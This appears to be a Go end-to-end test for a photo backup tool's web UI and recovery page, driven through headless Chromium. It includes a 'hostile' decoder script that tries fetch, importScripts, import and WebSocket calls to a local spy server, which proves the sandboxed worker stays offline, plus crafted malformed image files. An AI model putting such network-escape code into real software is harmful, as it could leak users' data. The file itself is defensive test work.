package e2e

import (
	"archive/zip"
	"bytes"
	"compress/gzip"
	"context"
	"crypto/rand"
	"encoding/base64"
	"encoding/binary"
	"encoding/json"
	"fmt"
	"image"
	"image/png"
	"io"
	"io/fs"
	"maps"
	"net/http"
	"net/http/httptest"
	"os"
	"path/filepath"
	"slices"
	"strings"
	"testing"

	"github.com/chromedp/chromedp"

	"coffer/test/need"
	"coffer/test/testuser"
)

// window is a real browser with one tab.
type window interface {
	// navigate starts to load a page. A script may interrupt this, so only the next wait checks the result.
	navigate(address string)
	// evaluate returns the value of an expression that gives a string.
	evaluate(expression string) (string, error)
	// screenshot returns a PNG of the tab, in a window of this width.
	screenshot(width int) ([]byte, error)
}

type chromium struct{ ctx context.Context }

func (c chromium) navigate(address string) { _ = chromedp.Do(c.ctx, chromedp.Navigate(address)) }

func (c chromium) evaluate(expression string) (string, error) {
	return chromedp.Run(c.ctx, chromedp.Evaluate[string](expression))
}

func (c chromium) screenshot(width int) ([]byte, error) {
	if err := chromedp.Do(c.ctx, chromedp.EmulateViewport(int64(width), tallWindow)); err != nil {
		return nil, err
	}
	return chromedp.Run(c.ctx, chromedp.CaptureScreenshot())
}

// In a window of this size, all tiles of the album are near enough to be drawn.
const wideWindow, tallWindow = 1280, 1000

func TestPhotosInChromium(t *testing.T) {
	need.Programs(t, "chromium")
	t.Parallel()
	ctx := startChromium(t)
	must(t, chromedp.Do(ctx, chromedp.EmulateViewport(wideWindow, tallWindow)))
	testPhotos(t, chromium{ctx}, "even if Cancel is highlighted")
}

// album is a machine with backups of real photos and videos, and a browser.
type album struct {
	heirsOwner
	window
	files map[string]string // the content of each file in docs
}

// testPhotos shows the album on both pages. recover.html must give the advice about the browser's question.
func testPhotos(t *testing.T, w window, advice string) {
	a := &album{heirsOwner: heirsOwner{newMachine(t)}, window: w, files: albumFiles(t)}
	a.install()
	for name, content := range a.files {
		a.Write("docs/"+name, content)
	}
	a.Sh("mkdir disk; find docs -type f -exec touch -d 2024-06-01T12:00 {} +; touch docs/Copies/renamed.heic")
	a.coffer("setup", "--yes", "--folder", a.Path("docs"), "--target", a.Path("disk"), "--paper-key", a.Path("paper.key"))
	a.coffer("backup")

	spy := httptest.NewServer(http.HandlerFunc(func(_ http.ResponseWriter, r *http.Request) {
		t.Errorf("the worker has sent %s %s", r.Method, r.URL)
	}))
	defer spy.Close()
	hostile := strings.ReplaceAll(hostileLibheif, "SPY", spy.URL)

	a.checkWebUI(hostile)
	a.checkRecoveryPage(hostile, advice)
}

// albumFiles returns the files in testdata/photos, and hostile files, copies and a Live Photo that are made from them.
func albumFiles(t *testing.T) map[string]string {
	files := make(map[string]string)
	for _, name := range []string{"turned.jpg", "portrait.heic", "landscape.heic", "android.avif", "h264.mp4", "hevc.mov"} {
		content, err := os.ReadFile(filepath.Join("testdata/photos", name))
		must(t, err)
		files[name] = string(content)
	}
	be32 := func(n uint32) string { return string(binary.BigEndian.AppendUint32(nil, n)) }

	// Both pages show this file first.
	files["a broken.heic"] = files["portrait.heic"][:64] + strings.Repeat("x", 20_000)
	files["huge.heic"] = strings.Replace(files["landscape.heic"], be32(960)+be32(720), be32(9000)+be32(9000), 1)
	files["script.jpg"] = `<svg xmlns="http://www.w3.org/2000/svg" width="9" height="9"/>` + strings.Repeat(" ", 20_000)

	thin := image.NewNRGBA(image.Rect(0, 0, 1, 4000))
	rand.Read(thin.Pix)
	var b bytes.Buffer
	must(t, png.Encode(&b, thin))
	files["thin.png"] = b.String()

	// The index of this video, and its date, come after 9 MB.
	const gap = 9 << 20
	video := files["h264.mp4"]
	index := strings.LastIndex(video, "moov") - 4
	files["long.mp4"] = video[:index] + be32(8+gap) + "free" + strings.Repeat("\x00", gap) + video[index:]

	files["IMG-20170203-WA0001.jpg"] = files["turned.jpg"] + "sent"
	files["Copies/landscape.heic"] = files["landscape.heic"]
	files["Copies/landscape.MOV"] = files["hevc.mov"] + be32(8) + "free"
	files["Copies/renamed.heic"] = files["portrait.heic"]
	files["Copies/twin.jpg"] = files["turned.jpg"] + "1"
	files["Copies/More/twin.jpg"] = files["turned.jpg"] + "2"
	return files
}

// hostileLibheif plays a decoder that a photo has taken over. It reports the result of each attempt to use the network.
const hostileLibheif = `Promise.allSettled([
	async () => fetch("SPY", { mode: "no-cors" }),
	async () => fetch(location.href),
	async () => importScripts("SPY"),
	async () => import("SPY"),
	() => new Promise((onopen, onerror) => Object.assign(new WebSocket("SPY".replace("http", "ws")), { onopen, onerror })),
].map((attempt) => attempt())).then((all) => postMessage([...new Set(all.map((a) => a.status))].join()));
function libheif() { return { _malloc() {} }; }`

// describePicture is a function that returns the size of the picture in an element and whether it is upright, or
// the reason why there is none.
const describePicture = `((element) => {
	const picture = element.querySelector("canvas, video") ?? element.querySelector("img[aria-label]");
	if (!picture) return element.querySelector(".why, .note, .nothing:not([hidden]) p")?.textContent ?? "nothing yet";

	const context = new OffscreenCanvas(8, 8).getContext("2d");
	context.drawImage(picture, 0, 0, 8, 8);
	const isRed = ([x, y]) => {
		const [red, green, blue] = context.getImageData(x, y, 1, 1).data;
		return red > 200 && green < 80 && blue < 80;
	};
	const upright = [[0, 0], [2, 0], [0, 2], [2, 2]].every(isRed) && ![[5, 2], [2, 5]].every(isRed);
	const width = picture.videoWidth ?? picture.naturalWidth ?? picture.width;
	const height = picture.videoHeight ?? picture.naturalHeight ?? picture.height;
	return width + "x" + height + (upright ? " upright" : "");
})`

const cannotPlay = "This browser cannot play this video."

// wantedTiles contains the descriptions that are right for each tile. Only some browsers play HEVC.
var wantedTiles = map[string][]string{
	"turned.jpg":     {"240x320 upright"},
	"portrait.heic":  {"240x320 upright"},
	"landscape.heic": {"320x240 upright"},
	"android.avif":   {"320x240 upright"},
	"h264.mp4":       {"320x180 upright"},
	"long.mp4":       {"320x180 upright"},
	"hevc.mov":       {"320x180 upright", cannotPlay},
	"thin.png":       {"1x320"},
	"a broken.heic":  {"This photo may be damaged."},
	"huge.heic":      {"This photo is too large to show here."},
	"script.jpg":     {"This browser cannot show this photo."},
}

// largeViews contains the description and the date of some files.
var largeViews = []struct{ name, want, date string }{
	{"portrait.heic", "720x960 upright", "6 October 2019"},
	{"android.avif", "960x720 upright", "1 July 2020"},
	{"long.mp4", "480x270 upright", "15 August 2021"},
	{"IMG-20170203-WA0001.jpg", "480x640 upright", "3 February 2017"},
}

const withoutLibheif = "This copy of coffer cannot show HEIC photos."

// waitForValue waits until an expression has one of the wanted values.
func (a *album) waitForValue(expression string, want ...string) {
	a.T.Helper()
	testuser.Retry(a.T, fmt.Sprintf("%q from %s", want, expression[max(0, len(expression)-150):]), func() error {
		got, err := a.evaluate("String(" + expression + ")")
		if err != nil || !slices.Contains(want, got) {
			return fmt.Errorf("got %q, %v", got, err)
		}
		return nil
	})
}

// run runs statements once.
func (a *album) run(statements string) {
	a.T.Helper()
	_, err := a.evaluate("(() => {" + statements + "; return 'done' })()")
	must(a.T, err)
}

func (a *album) waitForText(text string) {
	a.T.Helper()
	a.waitForValue(fmt.Sprintf("document.body.innerText.includes(%q)", text), "true")
}

// waitForPicture waits until the element with a selector has one of the wanted descriptions.
func (a *album) waitForPicture(selector string, want ...string) {
	a.T.Helper()
	a.waitForValue(fmt.Sprintf("%s(document.querySelector(%q))", describePicture, selector), want...)
}

// press clicks the visible button with a text or a title.
func (a *album) press(text string) {
	a.T.Helper()
	a.waitForValue(fmt.Sprintf(`[...document.querySelectorAll("button")]
		.find((b) => b.checkVisibility() && (b.title || b.innerText) === %q).click()`, text), "undefined")
}

// saveScreenshots saves a narrow and a wide picture of the page, if the flag -pictures names a folder.
func (a *album) saveScreenshots(name string) {
	a.T.Helper()
	if *pictures == "" {
		return
	}
	for _, width := range []int{380, wideWindow} {
		content, err := a.screenshot(width)
		must(a.T, err)
		file := fmt.Sprintf("%s-%s-%d.png", a.T.Name(), name, width)
		must(a.T, os.WriteFile(filepath.Join(*pictures, file), content, 0o600))
	}
}

func (a *album) checkWorkerIsOffline() {
	a.T.Helper()
	a.run(`startHEIC().then((worker) => worker.onmessage = (e) => window.attempts = e.data)`)
	a.waitForValue("window.attempts !== undefined", "true")
	if got, err := a.evaluate("attempts"); got != "rejected" {
		a.T.Errorf("the attempts of the worker: %q, %v", got, err)
	}
}

func (a *album) checkWebUI(hostile string) {
	a.Start(a.Path("usr/bin/cofferd"))
	a.WaitForOutput(0, "Everything is backed up", "coffer", "status")
	a.navigate(strings.TrimSpace(a.coffer("web", "--print")))
	a.waitForText("Overview")
	files, err := a.evaluate(`document.querySelector("nav [href$='/files']").href`)
	must(a.T, err)
	openFolder := func() { a.navigate(files + "?path=~/docs") }
	tile := func(name string) string { return fmt.Sprintf("[id='/%s']", name) }

	openFolder()
	for name, want := range wantedTiles {
		a.waitForPicture(tile(name), want...)
	}
	a.saveScreenshots("folder")

	// Tiles that are far from the window have no canvas.
	a.run(`document.querySelector(".tiles").style.marginTop = "500vh"; scrollTo(0, 0)`)
	a.waitForValue(`document.querySelectorAll("canvas").length`, "0")
	a.run(`document.querySelector(".tiles").scrollIntoView()`)
	a.waitForPicture(tile("portrait.heic"), "240x320 upright")

	for _, view := range largeViews {
		a.navigate(files + "/file?path=~/docs/" + view.name)
		a.waitForPicture(".preview", view.want)
		a.waitForText("Taken on " + view.date)
		a.saveScreenshots(view.name)
	}
	a.navigate(files + "/file?path=~/docs/hevc.mov")
	a.waitForPicture(".preview", "480x270 upright", cannotPlay+" Download it and open the saved file.")
	a.saveScreenshots("hevc.mov")

	a.Write("usr/lib/coffer/restore/libheif/libheif.js", hostile)
	a.checkWorkerIsOffline()

	a.Sh("rm -r usr/lib/coffer/restore/libheif")
	openFolder()
	a.waitForPicture(tile("portrait.heic"), withoutLibheif)
	a.waitForPicture(tile("android.avif"), "320x240 upright")
}

// unlock opens the disk with the page in the folder programs. Only Chromium lets a test choose a folder, so unlock
// passes the files by a script.
func (a *album) unlock(programs string) {
	a.T.Helper()
	files := make(map[string][]byte)
	must(a.T, fs.WalkDir(os.DirFS(a.Home), "disk/repo", func(path string, d fs.DirEntry, err error) error {
		if err != nil || d.IsDir() {
			return err
		}
		files[path], err = os.ReadFile(a.Path(path))
		return err
	}))
	list, err := json.Marshal(files)
	must(a.T, err)

	a.navigate("file://" + filepath.Join(programs, recoveryPageName))
	a.waitForValue(`document.readyState + " " + document.title`, "complete Open the photos and papers")
	a.saveScreenshots("disk")
	a.run(`const files = Object.entries(` + string(list) + `).map(([path, content]) => {
			const file = new File([Uint8Array.from(atob(content), (c) => c.charCodeAt(0))], "file");
			return Object.defineProperty(file, "webkitRelativePath", { value: path });
		});
		Object.defineProperty(disk, "files", { value: files }).onchange()`)
	a.waitForValue("step2.hidden", "false")

	// The dates arrive only when the test allows it.
	a.run(fmt.Sprintf(`paper.value = %q;
		const taken = media.taken;
		const allowed = new Promise((resolve) => window.allowDates = resolve);
		media.taken = (file) => allowed.then(() => taken(file));
		window.download = async (name, blob) => {
			const reader = new FileReader();
			reader.onload = () => window.saved = reader.result.split(",")[1];
			reader.readAsDataURL(blob);
		}`, a.Read("paper.key")))
	a.press("Open")
}

// checkSaved waits for a ZIP file, and checks that it contains each of the wanted files once, and nothing else.
func (a *album) checkSaved(want ...string) {
	a.T.Helper()
	a.waitForValue("window.saved !== undefined", "true")
	encoded, err := a.evaluate("saved")
	must(a.T, err)
	a.run("window.saved = undefined")
	content, err := base64.StdEncoding.DecodeString(encoded)
	must(a.T, err)
	archive, err := zip.NewReader(bytes.NewReader(content), int64(len(content)))
	must(a.T, err)

	missing := make(map[string]string)
	for _, name := range want {
		missing[a.files[name]] = name
	}
	for _, f := range archive.File {
		got, err := fs.ReadFile(archive, f.Name)
		must(a.T, err)
		if missing[string(got)] == "" {
			a.T.Errorf("%s was saved twice, or under the wrong year", f.Name)
		}
		delete(missing, string(got))
	}
	if len(missing) > 0 {
		a.T.Errorf("not saved: %q", slices.Sorted(maps.Values(missing)))
	}
}

func (a *album) checkRecoveryPage(hostile, advice string) {
	tile := func(name string) string { return fmt.Sprintf("[title='%s']", name) }
	const titles = `[...document.querySelectorAll(".photos button")].map((b) => b.title)`

	a.unlock(a.Path("usr/lib/coffer/restore"))
	a.waitForValue(fmt.Sprintf(`document.getElementById("question").textContent.includes(%q)`, advice), "true")

	// The grid comes before the dates. The copies and the video of the Live Photo have no tile.
	a.waitForText("Sorting by date: 1 of 13")
	for name, want := range wantedTiles {
		a.waitForPicture(tile(name), want...)
	}
	a.saveScreenshots("sorting")
	before, err := a.evaluate(titles + ".join()")
	must(a.T, err)

	a.press("Save all years")
	a.waitForText("Saving starts once all photos are sorted")
	a.run("allowDates()")
	a.waitForText("10 photos and 3 videos.")
	a.waitForValue(titles, before)
	a.waitForValue(`[...document.querySelectorAll("#years button")].map((b) => b.innerText)`,
		"All years,2024,2022,2021,2020,2019,2018,2017")
	different := slices.DeleteFunc(slices.Collect(maps.Keys(a.files)), func(name string) bool {
		return name == "Copies/landscape.heic" || name == "Copies/renamed.heic"
	})
	a.checkSaved(different...)

	for _, view := range largeViews {
		a.press(view.name)
		a.waitForPicture("#picture", view.want)
		a.waitForText(view.name + ", " + view.date)
		a.saveScreenshots("disk-" + view.name)
		a.press("Close")
	}
	a.press("hevc.mov")
	a.waitForPicture("#picture", "480x270 upright", cannotPlay+" Save it and open the saved file.")
	a.press("Close")

	a.press("2019")
	a.waitForValue(titles, "portrait.heic,huge.heic,landscape.heic")
	a.press("Save all of 2019")
	a.checkSaved("portrait.heic", "huge.heic", "landscape.heic", "Copies/landscape.MOV")
	a.saveScreenshots("year")

	var packed bytes.Buffer
	w := gzip.NewWriter(&packed)
	_, err = io.WriteString(w, hostile)
	must(a.T, err)
	must(a.T, w.Close())
	a.run(fmt.Sprintf(`heicURL = null; heicScript.textContent = %q`, base64.StdEncoding.EncodeToString(packed.Bytes())))
	a.checkWorkerIsOffline()

	a.unlock(testuser.Build(a.T, "test/plain", `LIBHEIF=no VERSION=1.0 ADDRESS=none packaging/restore.sh "$OUT"`))
	a.waitForPicture(tile("portrait.heic"), withoutLibheif)
	a.waitForPicture(tile("android.avif"), "320x240 upright")
}
